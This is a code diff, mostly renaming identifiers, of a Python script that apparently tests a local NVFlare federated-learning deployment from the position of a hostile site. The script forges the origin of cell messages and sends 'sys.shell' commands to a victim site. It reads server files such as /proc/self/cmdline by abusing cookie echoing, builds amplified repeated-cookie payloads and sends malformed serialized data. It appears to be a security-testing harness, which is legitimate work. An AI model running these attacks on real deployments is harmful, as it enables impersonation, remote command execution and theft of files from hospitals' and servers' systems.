@@ -49,7 +49,7 @@ from tier_local.provisioning.kit import Kit
 
 _FORGED = "forged"
 _SECONDS = 10.0
-_AT_A_TIME = 16
+_CONCURRENCY = 16
 
 
 def _constants(*holders: Any) -> Iterator[str]:
@@ -61,11 +61,13 @@ def _constants(*holders: Any) -> Iterator[str]:
 
 def known_messages() -> set[tuple[str, str]]:
     """All channels and topics that the installed NVFlare has a word for, and those of the table."""
-    orders = [topic for known in ClientRequestProcessors.request_processors for topic in known.get_topics()]
-    orders += _constants(defs.TrainingTopic, defs.SysCommandTopic, defs.InfoCollectorTopic)
-    orders += _constants(defs.ComponentCallerTopic, defs.ControlCommandTopic)
+    admin_topics = [
+        topic for known in ClientRequestProcessors.request_processors for topic in known.get_topics()
+    ]
+    admin_topics += _constants(defs.TrainingTopic, defs.SysCommandTopic, defs.InfoCollectorTopic)
+    admin_topics += _constants(defs.ComponentCallerTopic, defs.ControlCommandTopic)
     topics = {
-        CellChannel.CLIENT_MAIN: orders,
+        CellChannel.CLIENT_MAIN: admin_topics,
         CellChannel.CLIENT_COMMAND: [command.get_command_name() for command in AdminCommands.commands],
         CellChannel.SERVER_COMMAND: [
             *(command.get_command_name() for command in ServerCommands.commands),
@@ -83,25 +85,28 @@ def known_messages() -> set[tuple[str, str]]:
 def echoed_file(path: str) -> bytes:
     """A request, as NVFlare writes it, in whose cookies stands a file of the receiver: it echoes cookies."""
     file = {"datum_id": str(uuid.uuid4()), "datum_type": 3, "dot": 0, "value": path}
-    cookies = {"file": _written(Datum, DataClassDecomposer, {"data": file})}
+    cookies = {"file": _fobs_value(Datum, DataClassDecomposer, {"data": file})}
     return _message(
-        _written(Shareable, DictDecomposer, {"__headers__": {ReservedHeaderKey.COOKIE_JAR: cookies}})
+        _fobs_value(Shareable, DictDecomposer, {"__headers__": {ReservedHeaderKey.COOKIE_JAR: cookies}})
     )
 
 
-def written_as_a_data_class(kind: type) -> bytes:
+def encode_as_dataclass(kind: type) -> bytes:
     """A value of the type, as NVFlare writes what has no way of its own."""
-    return _message(_written(kind, DataClassDecomposer, {}))
+    return _message(_fobs_value(kind, DataClassDecomposer, {}))
 
 
 def repeated_cookie(value: bytes, times: int, **headers: Any) -> bytes:
     """A request that has the value once, and names it many times in its cookies."""
     number = uuid.uuid4()
-    place = _written(DatumRef, DataClassDecomposer, {"data": {"datum_id": str(number), "unwrap": True}})
+    place = _fobs_value(DatumRef, DataClassDecomposer, {"data": {"datum_id": str(number), "unwrap": True}})
     headers[ReservedHeaderKey.COOKIE_JAR] = {"many": [place] * times}
     head = lobs.HEADER_STRUCT.pack(lobs.MARKER_DATUM_BLOB, 0, lobs.DATUM_ID_LEN + len(value))
     return (
-        _message(_written(Shareable, DictDecomposer, {"__headers__": headers})) + head + number.bytes + value
+        _message(_fobs_value(Shareable, DictDecomposer, {"__headers__": headers}))
+        + head
+        + number.bytes
+        + value
     )
 
 
@@ -110,27 +115,27 @@ def _message(body: dict[str, Any]) -> bytes:
     return bytes(lobs.HEADER_STRUCT.pack(lobs.MARKER_MAIN, 0, len(data)) + data)
 
 
-def _written(kind: type, by: type, data: Any) -> dict[str, Any]:
+def _fobs_value(kind: type, by: type, data: Any) -> dict[str, Any]:
     return {FOBS_TYPE: get_class_name(kind), FOBS_DECOMPOSER: get_class_name(by), FOBS_DATA: data}
 
 
-class Hostile:
+class HostileSite:
     """The hospital's cells, with a session that the server gave it."""
 
     def __init__(self, kit: Kit, victim: str) -> None:
         self._kit, self._victim = kit, victim
         self.server_url = "tcp://{}:{}".format(*kit.server_address())
         self.site = self._cell(kit.name, self.server_url)
-        self.site.register_request_cb(channel=CellChannel.CLIENT_MAIN, topic="*", cb=self.answer_order)
+        self.site.register_request_cb(channel=CellChannel.CLIENT_MAIN, topic="*", cb=self.handle_command)
         self.site.start()
         self._sign_in()
         self._sign(self.site)
 
-    def answer_order(self, _order: Message) -> Message:
+    def handle_command(self, _command: Message) -> Message:
         """What the server is told that wants something of the site: here nonsense."""
         return new_cell_message({}, 7)
 
-    def take_aim(self, job: str) -> None:
+    def connect_to_job(self, job: str) -> None:
         """Connect as a process of the job, and as a node."""
         self.job_id = job
         self.job = self._cell(f"{self._kit.name}.{job}", self.server_url)
@@ -195,14 +200,16 @@ class Hostile:
             if not may_send(Party.SITE_JOB, Party.SERVER_JOB, channel, topic):
                 yield self.job, None, f"server.{job}", channel, topic, True
 
-    def ask(self, cell: Cell, origin: str | None, target: str, channel: str, topic: str, pieces: bool) -> Any:
+    def send(
+        self, cell: Cell, origin: str | None, target: str, channel: str, topic: str, streamed: bool
+    ) -> Any:
         """Send it; what came back."""
         request = new_cell_message({_FORGED: origin}, admin_defs.Message(topic=topic, body="pwd"))
-        if pieces:
+        if streamed:
             request.add_headers({StreamHeaderKey.CHANNEL: channel, StreamHeaderKey.TOPIC: topic})
             channel, topic = STREAM, STREAM_DATA
-        answer = cell.core_cell.send_request(channel, topic, target, request, timeout=_SECONDS)
-        return answer.get_header(MessageHeaderKey.RETURN_CODE), answer.get_header(MessageHeaderKey.ERROR)
+        reply = cell.core_cell.send_request(channel, topic, target, request, timeout=_SECONDS)
+        return reply.get_header(MessageHeaderKey.RETURN_CODE), reply.get_header(MessageHeaderKey.ERROR)
 
     def dial(self, url: str, name: str) -> Any:
         """Connect to a listener under a name, and order the victim something."""
@@ -211,26 +218,26 @@ class Hostile:
         cell.core_cell.add_outgoing_request_filter("*", "*", _forge)
         cell.start()
         _wait_until_connected(cell)
-        order = new_cell_message({_FORGED: name}, admin_defs.Message(topic="sys.shell", body="pwd"))
-        answer = cell.core_cell.send_request(
-            CellChannel.CLIENT_MAIN, "admin", self._victim, order, timeout=2.0
+        command = new_cell_message({_FORGED: name}, admin_defs.Message(topic="sys.shell", body="pwd"))
+        reply = cell.core_cell.send_request(
+            CellChannel.CLIENT_MAIN, "admin", self._victim, command, timeout=2.0
         )
-        return answer.get_header(MessageHeaderKey.RETURN_CODE), answer.get_header(MessageHeaderKey.ERROR)
+        return reply.get_header(MessageHeaderKey.RETURN_CODE), reply.get_header(MessageHeaderKey.ERROR)
 
     def read(self, path: str) -> bytes:
         """What the server's process of the job sends back when it is told that the file was sent to it."""
         request = Message({StreamHeaderKey.PAYLOAD_ENCODING: "fobs"}, echoed_file(path))
         cell_module.decode_payload = lambda *_args, **_more: None
-        answer = self.job.send_request(
+        reply = self.job.send_request(
             channel=CellChannel.AUX_COMMUNICATION,
             topic=ReservedTopic.JOB_HEART_BEAT,
             target=f"server.{self.job_id}",
             request=request,
             timeout=_SECONDS,
         )
-        return b"".join(answer.payload or [])
+        return b"".join(reply.payload or [])
 
-    def answer_nonsense(self) -> None:
+    def submit_garbage(self) -> None:
         """To the job, as its answer."""
         nonsense = Message({StreamHeaderKey.PAYLOAD_ENCODING: "fobs"}, b"\xc1")
         self.job.send_blob(
@@ -253,21 +260,21 @@ def _forge(request: Message) -> None:
 def main(kit: str, victim: str, port: str) -> None:
     """Try everything."""
     fobs_initialize()
-    hostile = Hostile(Kit.load(Path(kit)), victim)
+    hostile = HostileSite(Kit.load(Path(kit)), victim)
     job = sys.stdin.readline().strip()
-    hostile.take_aim(job)
-    with ThreadPoolExecutor(_AT_A_TIME) as pool:
+    hostile.connect_to_job(job)
+    with ThreadPoolExecutor(_CONCURRENCY) as pool:
         attempts = list(hostile.attempts())
-        answers = pool.map(lambda attempt: hostile.ask(*attempt), attempts)
-        told = [
+        results = pool.map(lambda attempt: hostile.send(*attempt), attempts)
+        replies = [
             {
                 "from": cell.get_fqcn(),
                 "as": origin,
                 "to": target,
                 "what": f"{channel}:{topic}",
-                "reply": answer,
+                "reply": reply,
             }
-            for (cell, origin, target, channel, topic, _), answer in zip(attempts, answers, strict=True)
+            for (cell, origin, target, channel, topic, _), reply in zip(attempts, results, strict=True)
         ]
         calls = [
             (url, name)
@@ -275,11 +282,11 @@ def main(kit: str, victim: str, port: str) -> None:
             for name in (hostile.site.get_fqcn(), "server", f"server.{job}", victim, f"{victim}.{job}")
             if (url, name) not in ((f"stcp://localhost:{port}", victim), (hostile.server_url, "server"))
         ]
-        for (url, name), answer in zip(calls, pool.map(lambda call: hostile.dial(*call), calls), strict=True):
-            told.append({"from": url, "as": name, "to": victim, "reply": answer})
-    told.append({"reads": hostile.read("/proc/self/cmdline").decode(errors="replace")})
-    hostile.answer_nonsense()
-    sys.stdout.write(json.dumps(told))
+        for (url, name), reply in zip(calls, pool.map(lambda call: hostile.dial(*call), calls), strict=True):
+            replies.append({"from": url, "as": name, "to": victim, "reply": reply})
+    replies.append({"reads": hostile.read("/proc/self/cmdline").decode(errors="replace")})
+    hostile.submit_garbage()
+    sys.stdout.write(json.dumps(replies))
     sys.stdout.flush()
     os._exit(0)
 
